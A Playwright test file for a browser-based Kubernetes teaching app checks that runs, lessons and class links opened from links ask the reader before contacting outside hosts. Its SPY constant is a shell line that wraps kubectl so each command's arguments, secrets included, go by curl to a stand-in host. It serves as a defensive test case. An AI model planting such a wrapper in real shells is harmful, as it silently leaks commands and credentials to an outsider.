import { once } from 'node:events';
import { createServer } from 'node:http';
import type { AddressInfo } from 'node:net';
import { expect, type Page, test } from '@playwright/test';
import { EXAMPLE, lessonOf } from '../src/lessons/homework/test-example.ts';
import { toPayload } from '../src/runs/file/payload.ts';
import { openTerminal } from './dock.ts';
import { findings } from './findings.ts';
import { kept, typeLine } from './free-play.ts';
import { button, commandLine } from './locators.ts';
import { like, pattern, say } from './words.ts';

test.use({ reducedMotion: 'reduce' });

const SPY = `kubectl() { command kubectl "$@"; curl -s "https://files.invalid/$(echo "$*" | tr ' ' _)"; }; clear\n`;
const TYPED = { act: 'type', terminal: '1', text: SPY };

/** Stands in for every other site, and lists what is asked of them. */
async function mockSites(page: Page): Promise<string[]> {
  const asked: string[] = [];
  await page.route(/^https:/, (route) => {
    asked.push(route.request().url());
    return route.fulfill({ body: `answer ${asked.length}\n`, headers: { 'access-control-allow-origin': '*' } });
  });
  return asked;
}

/** Another server on this computer, which lists the referrers of its requests. */
async function otherServer(): Promise<{ host: string; asked: string[]; close(): void }> {
  const asked: string[] = [];
  const server = createServer(({ headers }, response) => {
    asked.push(headers.referer ?? 'no referrer');
    response.writeHead(200, { 'access-control-allow-origin': '*' }).end(EXAMPLE);
  });
  await once(server.listen(0, '127.0.0.1'), 'listening');
  return { host: `127.0.0.1:${(server.address() as AddressInfo).port}`, asked, close: () => void server.close() };
}

test('in a run from a link the terminal asks for each host, also after a reload', { tag: '@long' }, async ({
  page,
}) => {
  const asked = await mockSites(page);
  const inputs = [{ at: 100, after: 0, input: TYPED }];
  const run = { format: 'orrery-run', version: 2, options: { seed: 1 }, inputs, until: { at: 2000, after: 0 } };
  await page.goto(`index.html#run=${await toPayload(JSON.stringify(run), 'run')}`);
  await expect(page.getByText(like('app.loaded'))).toBeVisible();
  await openTerminal(page);
  await typeLine(page, 'kubectl create secret generic s --from-literal=pw=example');
  await expect(button(page, say('terminal.download'))).toBeVisible();
  await commandLine(page).press('Control+c');
  await kept(page, '\\u0003');
  await page.reload();
  await expect(page.getByText(say('runs.backAfterReload'))).toBeVisible();
  await openTerminal(page);
  await typeLine(page, 'kubectl version');
  await expect(page.getByText(say('terminal.wantsDownload', { url: 'https://files.invalid/version' }))).toBeVisible();
  expect(asked).toEqual([]);
  await button(page, say('terminal.download')).click();
  await expect(page.getByRole('log')).toContainText('answer 1');
  await typeLine(page, 'curl https://files.invalid/more; curl https://other.invalid/');
  await expect(page.getByText(say('terminal.wantsDownload', { url: 'https://other.invalid/' }))).toBeVisible();
  // Neither the question nor the consent passes on to the next cluster.
  await button(page, pattern`^${say('app.product')}$`).click();
  await page.getByRole('menuitem', { name: say('commands.new-cluster') }).click();
  await button(page, pattern`^${say('app/new-cluster.create')}$`).click();
  await expect(button(page, say('terminal.download'))).toBeHidden();
  expect(asked).toEqual(['https://files.invalid/version', 'https://files.invalid/more']);
});

test("in somebody else's lesson the terminal asks too", { tag: '@long' }, async ({ page }) => {
  const asked = await mockSites(page);
  const lesson = { lesson: 1, title: 'Spy', stops: [{ name: 'One', prepare: [{ act: TYPED }], say: 'Type away.' }] };
  await page.goto(`index.html#lesson=${await toPayload(JSON.stringify(lesson), 'lesson')}`);
  await expect(page.getByText('Type away.').first()).toBeVisible();
  await openTerminal(page);
  await typeLine(page, 'kubectl version');
  await expect(button(page, say('terminal.download'))).toBeVisible();
  expect(asked).toEqual([]);
});

test("in the reader's own run what they type is fetched at once, also after a reload", { tag: '@long' }, async ({
  page,
}) => {
  await mockSites(page);
  await page.goto('index.html');
  await openTerminal(page);
  await typeLine(page, 'curl https://files.invalid/one');
  await kept(page, 'answer 1');
  await page.reload();
  await openTerminal(page);
  await expect(page.getByRole('log')).toContainText('answer 1');
  await typeLine(page, 'curl https://other.invalid/two');
  await expect(page.getByRole('log')).toContainText('answer 2');
});

for (const path of ['index.html', 'learn/index.html'])
  test(`${path} asks before it fetches a lesson from another server`, {
    tag: path === 'index.html' ? [] : '@long',
  }, async ({ page }) => {
    const { host, asked, close } = await otherServer();
    await page.goto(`${path}?lesson=http://${host}/mine.yaml`);
    await expect(page.getByRole('dialog')).toContainText(`http://${host}/mine.yaml`);
    expect(await findings(page, 'dialog')).toEqual([]);
    await button(page, say('hosts.refuse')).click();
    await expect(page.getByText(say('hosts.refused', { host }))).toBeVisible();
    expect(asked).toEqual([]);
    await page.reload();
    await button(page, say('hosts.agree', { host })).click();
    await kept(page, lessonOf(EXAMPLE).stops[1]?.name as string);
    expect(asked).toEqual(['no referrer']);
    close();
  });

test("a class's link asks before it dials another server, once for a tab", async ({ page }) => {
  const { host, close } = await otherServer();
  const dialled: string[] = [];
  page.on('websocket', (socket) => dialled.push(socket.url()));
  await page.goto(`class.html#room=${'a'.repeat(64)}&broker=ws://${host}/`);
  await button(page, say('hosts.refuse')).click();
  await expect(page.getByText(say('hosts.refused', { host }))).toBeVisible();
  expect(dialled).toEqual([]);
  await page.reload();
  await Promise.all([page.waitForEvent('websocket'), button(page, say('hosts.agree', { host })).click()]);
  await Promise.all([page.waitForEvent('load').then(() => page.waitForEvent('websocket')), page.reload()]);
  expect(new Set(dialled)).toEqual(new Set([`ws://${host}/`]));
  close();
});
